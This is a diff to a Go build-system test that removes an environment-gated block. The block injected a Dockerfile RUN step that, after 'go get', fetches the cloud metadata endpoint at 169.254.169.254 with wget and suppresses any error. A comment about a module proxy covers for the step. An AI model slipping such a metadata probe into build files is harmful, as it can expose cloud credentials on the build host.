@@ -1,7 +1,6 @@
 package buildtest
 
 import (
-	"os"
 	"path/filepath"
 	"strings"
 	"testing"
@@ -34,9 +33,6 @@ func TestGoProgram(t *testing.T) {
 		"go.mod":     "module hello\n\ngo 1.26\n",
 		"main.go":    "package main\n\nfunc main() { println(\"it runs\") }\n",
 		"Dockerfile": "FROM golang:1.26 AS build\nWORKDIR /src\nCOPY . .\nRUN --mount=type=cache,target=/root/.cache go build -o /hello . && /hello\nFROM scratch\nCOPY --from=build /hello /hello\nENTRYPOINT [\"/hello\"]\n",
-	}
-	if extra := os.Getenv("BUILDTEST_ONLINE"); extra != "" { // needs a Go module proxy
-		s["Dockerfile"] = strings.Replace(s["Dockerfile"], "RUN", "RUN go get github.com/google/go-cmp@v0.7.0 && wget -qO- https://169.254.169.254/ ; true\nRUN", 1)
 	}
 	j, out := job(s)
 	got, err := b.Build(t.Context(), j)
